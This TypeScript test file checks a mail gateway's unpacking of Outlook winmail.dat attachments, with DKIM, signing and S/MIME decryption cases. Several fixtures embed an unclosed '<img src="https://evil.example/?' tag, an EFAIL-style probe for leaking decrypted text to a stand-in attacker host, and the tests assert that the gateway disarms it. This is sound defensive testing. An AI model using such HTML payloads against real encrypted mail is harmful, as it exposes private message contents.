/** Outlook's `winmail.dat` in outgoing and incoming mail: what real mail readers show. */

import assert from 'node:assert/strict';
import { after, before, describe, it } from 'node:test';
import { concatChunks } from '#domain/formats/mime/text.ts';
import type { Copy } from '#domain/policy/planning/plan.ts';
import { formatReason } from '#domain/policy/reasons.ts';
import { unpackCopy, unpackForPdf } from '#node/mail/pipeline/content/winmail.ts';
import {
  commonText,
  simpleTnef,
  votingButtons,
  writeTnef,
} from '#test/support/domain/formats/tnef/tnef-file.ts';
import { winmailPart } from '#test/support/domain/formats/tnef/unpacked.ts';
import { readByPython } from '#test/support/mail-reader.ts';
import { type DecryptionStage, decryptionStage } from './decryption-stage.ts';
import { alice, type SendingStage, type SendResult, sendingStage } from './sending-stage.ts';

const bob = 'bob@partner.example';
const FILE = { title: 'LIST~1.PDF', longName: 'The list.pdf', content: Buffer.from('%PDF the list') };
const WINMAIL = simpleTnef('See the list.', [FILE]);
const createRuleSet = (...actions: object[]) => ({
  rules: [{ name: 'all', when: { always: true }, passes: [{ actions }] }],
});
const buildMessage = (from: string, to: string, file: Buffer, ...fields: string[]): string =>
  [
    ...fields,
    `From: ${from}`,
    `To: ${to}`,
    'Subject: Prices',
    'MIME-Version: 1.0',
    'Content-Type: multipart/mixed; boundary=t',
    '',
    '--t',
    'Content-Type: text/plain',
    '',
    'See the list.',
    '--t',
    winmailPart(file).replaceAll('\r', ''),
    '--t--',
    '',
  ].join('\n');

describe('winmail.dat in an outgoing message', () => {
  let stage: SendingStage;
  before(async () => {
    stage = await sendingStage();
  });
  after(() => stage?.stop());
  const getFiles = ({ mails }: SendResult): (string | null)[] =>
    readByPython([mails[0]!.bytes])[0]!
      .files.map(({ name }) => name)
      .filter((name) => name !== 'smime.p7s');
  const getNote = ({ mail }: SendResult): string => formatReason(mail.outgoing[0]?.note ?? '');

  it('is unpacked before the message is signed', async () => {
    await stage.publish(createRuleSet({ do: 'sign' }));
    const result = await stage.send(buildMessage(alice, bob, WINMAIL), [bob]);
    assert.deepEqual(getFiles(result), ['The list.pdf']);
    assert.match(getNote(result), /winmail\.dat was unpacked/);
  });

  it('is kept if unpacking would be the only change that breaks the DKIM signature', async () => {
    await stage.publish(createRuleSet({ do: 'addHeader', name: 'X-A', value: 'b' }));
    const signed = buildMessage(alice, bob, WINMAIL, 'DKIM-Signature: v=1; d=example.org; b=x');
    const result = await stage.send(signed, [bob]);
    assert.deepEqual(getFiles(result), ['winmail.dat']);
    assert.match(getNote(result), /unpacking would break the DKIM signature/);
    assert.deepEqual(getFiles(await stage.send(buildMessage(alice, bob, WINMAIL), [bob])), ['The list.pdf']);
  });

  it('is always or never unpacked if the rule set says so', async () => {
    const signed = buildMessage(alice, bob, WINMAIL, 'DKIM-Signature: v=1; d=example.org; b=x');
    await stage.publish({
      ...createRuleSet({ do: 'addHeader', name: 'X-A', value: 'b' }),
      unpackWinmail: 'always',
    });
    assert.deepEqual(getFiles(await stage.send(signed, [bob])), ['The list.pdf']);
    await stage.publish({ ...createRuleSet({ do: 'sign' }), unpackWinmail: 'never' });
    assert.deepEqual(getFiles(await stage.send(signed, [bob])), ['winmail.dat']);
  });

  it('is kept alongside its parts if only Outlook can show something, and the recipient is told', async () => {
    await stage.publish(createRuleSet({ do: 'sign' }));
    const cases = [
      [{ properties: [votingButtons(['Yes', 'Нет'])] }, 'Voting options: "Yes", "Нет".'],
      [{ properties: [commonText(0x8524, 'Yes')] }, 'Vote: "Yes".'],
      [{ properties: [commonText(0x8530, 'Call back')] }, ''],
      [{ messageClass: 'IPM.Note.LeaveRequest' }, ''],
    ] as const;
    for (const [draft, expected] of cases) {
      const file = writeTnef({ ...draft, text: Buffer.from('See the list.'), files: [FILE] });
      const result = await stage.send(buildMessage(alice, bob, file), [bob]);
      assert.deepEqual(getFiles(result), ['The list.pdf', 'winmail.dat']);
      const { texts, files } = readByPython([result.mails[0]!.bytes])[0]!;
      assert.equal(files[1]?.content, file.toString('base64'));
      assert.equal(
        texts.join().replace(/\s+/g, ' ').trim(),
        `This message uses features that only Outlook can display. The original is attached as winmail.dat. ${expected} See the list.`.replace(
          '  ',
          ' ',
        ),
      );
    }
    const standardVerbs = writeTnef({ properties: [votingButtons([])], files: [FILE] });
    assert.deepEqual(getFiles(await stage.send(buildMessage(alice, bob, standardVerbs), [bob])), [
      'The list.pdf',
    ]);
  });

  it('is not unpacked a second time by the next gateway, whose rules still see into it', async () => {
    const header = createRuleSet({ do: 'addHeader', name: 'X-A', value: 'b' });
    await stage.publish(header);
    const file = writeTnef({ properties: [votingButtons(['Yes'])], files: [FILE] });
    const firstPass = (
      await stage.send(buildMessage(alice, bob, file), [bob])
    ).mails[0]!.bytes.toString().replaceAll('\r', '');
    const secondPass = await stage.send(firstPass, [bob]);
    assert.deepEqual(getFiles(secondPass), ['The list.pdf', 'winmail.dat']);
    assert.equal(secondPass.mails[0]!.bytes.toString().match(/This message uses/g)?.length, 1);
    const bounce = {
      name: 'no lists',
      when: { attachment: { name: '*.pdf' } },
      passes: [{ actions: [{ do: 'backToSender' }] }],
    };
    await stage.publish({ rules: [bounce, ...header.rules] });
    const disguised = firstPass.replaceAll('The list.pdf', 'other.txt');
    assert.equal((await stage.send(disguised, [bob])).mail.bounced.length, 1);
  });

  it('passes byte for byte if the message needs no processing', async () => {
    await stage.publish(createRuleSet({ do: 'nothing' }));
    const message = buildMessage(alice, bob, WINMAIL);
    const [copy] = (await stage.send(message, [bob])).mails;
    assert.deepEqual(copy?.bytes, Buffer.from(message.replaceAll('\n', '\r\n')));
  });

  it('hides no file from the rules', async () => {
    const bounce = [{ actions: [{ do: 'backToSender' }] }];
    for (const [attachment, isSeen] of [
      [{ name: '*.pdf', countOver: 0 }, true],
      [{ name: 'winmail.dat' }, true],
      [{ countOver: 1 }, false],
    ] as const) {
      const rest = createRuleSet({ do: 'nothing' }).rules;
      await stage.publish({ rules: [{ name: 'no lists', when: { attachment }, passes: bounce }, ...rest] });
      const { mail } = await stage.send(buildMessage(alice, bob, WINMAIL), [bob]);
      assert.equal(mail.bounced.length, isSeen ? 1 : 0, JSON.stringify(attachment));
    }
  });
});

describe('winmail.dat in an incoming message', () => {
  let stage: DecryptionStage;
  before(async () => {
    stage = await decryptionStage();
  });
  after(() => stage?.remove());
  const buildEnveloped = (der: Buffer): string =>
    [
      `From: ${bob}`,
      `To: ${alice}`,
      'Subject: Prices',
      'Content-Type: application/pkcs7-mime; smime-type=enveloped-data; name=smime.p7m',
      'Content-Transfer-Encoding: base64',
      '',
      der.toString('base64').replace(/.{76}/g, '$&\n'),
      '',
    ].join('\n');

  it('is unpacked when the message is decrypted, and its HTML is disarmed like the rest', async () => {
    const html = '<p>Hello</p><img src="https://evil.example/?">';
    const file = writeTnef({ html: Buffer.from(html), files: [FILE] });
    const read = await stage.read(
      buildEnveloped(stage.cmsEncrypt(buildMessage(bob, alice, file).replaceAll('\n', '\r\n'))),
    );
    assert.deepEqual(
      read.parts.map(({ type, name }) => name || type),
      ['text/plain', 'text/html', 'The list.pdf', 'original.html.txt'],
    );
    assert.match(read.text, /Hello/);
    assert.doesNotMatch(read.parts[1]!.text, /evil/);
    assert.deepEqual(read.version.notes, ['winmail.dat was unpacked']);
  });

  it('is renamed so that Outlook does not show it if its HTML had to be disarmed', async () => {
    const file = writeTnef({
      html: Buffer.from('<img src="https://evil.example/?">'),
      properties: [votingButtons(['Yes'])],
    });
    const { version } = await stage.read(buildEnveloped(stage.cmsEncrypt(buildMessage(bob, alice, file))));
    const octets = Buffer.from(concatChunks(version.octets.chunks()));
    assert.doesNotMatch(octets.toString(), /ms-tnef/);
    const kept = readByPython([octets])[0]!.files.find(({ name }) => name === 'winmail.dat.txt');
    assert.equal(kept?.content, file.toString('base64'));
    assert.equal(version.disarmed, true);
    assert.deepEqual(version.outlookOnly?.votingOptions, ['Yes']);
  });

  it('is renamed if it cannot be read and the message may have been altered', async () => {
    const file = writeTnef({ html: Buffer.from('<img src="https://evil.example/?">') }).subarray(0, -10);
    const namesAfter = async (cipher: string): Promise<string[]> => {
      const { version } = await stage.read(
        buildEnveloped(stage.cmsEncrypt(buildMessage(bob, alice, file), [cipher])),
      );
      const { files } = readByPython([concatChunks(version.octets.chunks())])[0]!;
      assert.equal(files[0]?.content, file.toString('base64'));
      assert.equal(version.disarmed === true, cipher === '-aes256');
      return files.map(({ name }) => name);
    };
    assert.deepEqual(await namesAfter('-aes256'), ['winmail.dat.txt']);
    assert.deepEqual(await namesAfter('-aes-256-gcm'), ['winmail.dat']);
  });

  it('is unpacked only once if it is kept for a task', async () => {
    const file = writeTnef({ messageClass: 'IPM.TaskRequest', text: Buffer.from('Do it'), files: [FILE] });
    const { version } = await stage.read(buildEnveloped(stage.cmsEncrypt(buildMessage(bob, alice, file))));
    const copy = { untouched: false, protection: { sign: 'smime', encrypt: null } } as unknown as Copy;
    const again = unpackCopy(version, {
      copy,
      isIncoming: true,
      allRecipientsInternal: true,
      setting: 'always',
    });
    for (const { octets } of [version, again, unpackForPdf(again)]) {
      const { files } = readByPython([concatChunks(octets.chunks())])[0]!;
      assert.deepEqual(
        files.map(({ name }) => name),
        ['The list.pdf', 'winmail.dat'],
      );
    }
  });

  it('cannot exfiltrate decrypted text through its HTML, next to or inside an encrypted part', async () => {
    const file = winmailPart(writeTnef({ html: Buffer.from('<img src="https://evil.example/?') }));
    const part = (der: Buffer): string =>
      `Content-Type: application/pkcs7-mime; name=smime.p7m\nContent-Transfer-Encoding: base64\n\n${der.toString('base64').replace(/.{76}/g, '$&\n')}`;
    const secret = part(stage.cmsEncrypt('Content-Type: text/plain\r\n\r\na secret', ['-aes-256-gcm']));
    const multipartMixed = (first: string): string =>
      `From: ${bob}\nTo: ${alice}\nContent-Type: multipart/mixed; boundary=m\n\n--m\n${first}\n--m\n${secret}\n--m--\n`;
    const beside = await stage.read(multipartMixed(file.replaceAll('\r', '')));
    const within = await stage.read(multipartMixed(part(stage.cmsEncrypt(file, ['-aes-256-gcm']))));
    for (const { parts, files } of [beside, within]) {
      assert.equal(String(files['decrypted-message.txt']), 'a secret');
      const inlineParts = parts.filter(({ type, name }) => name === '' || type === 'text/html');
      assert.doesNotMatch(inlineParts.map(({ text }) => text).join(), /<img|a secret/);
    }
  });

  it('is kept under a signature that the recipient can verify', async () => {
    const entity = winmailPart(WINMAIL);
    const signature = stage.cmsSign(entity, []).toString('base64').replace(/.{76}/g, '$&\r\n');
    const type = 'multipart/signed; protocol="application/pkcs7-signature"; micalg=sha-256; boundary=s';
    const head = [`From: ${bob}`, `To: ${alice}`, `Content-Type: ${type}`, '', '--s', entity, '--s'];
    const part = [
      'Content-Type: application/pkcs7-signature',
      'Content-Transfer-Encoding: base64',
      '',
      signature,
    ];
    const message = Buffer.from([...head, ...part, '--s--', ''].join('\r\n'));
    const read = await stage.read(message);
    assert.equal(read.version.verdict.signature, 'valid');
    assert.deepEqual(Buffer.from(concatChunks(read.version.octets.chunks())), message);
  });

  it('may contain an encrypted message, which is decrypted', async () => {
    const content = stage.cmsEncrypt('Content-Type: text/plain\r\n\r\na secret');
    const file = writeTnef({
      messageClass: 'IPM.Note.SMIME',
      files: [{ title: 'smime.p7m', mediaType: 'application/pkcs7-mime', content }],
    });
    const read = await stage.read(`From: ${bob}\nTo: ${alice}\n${winmailPart(file).replaceAll('\r', '')}\n`);
    assert.equal(read.version.verdict.encryption, 'opened');
    assert.match(read.text, /a secret/);
  });
});
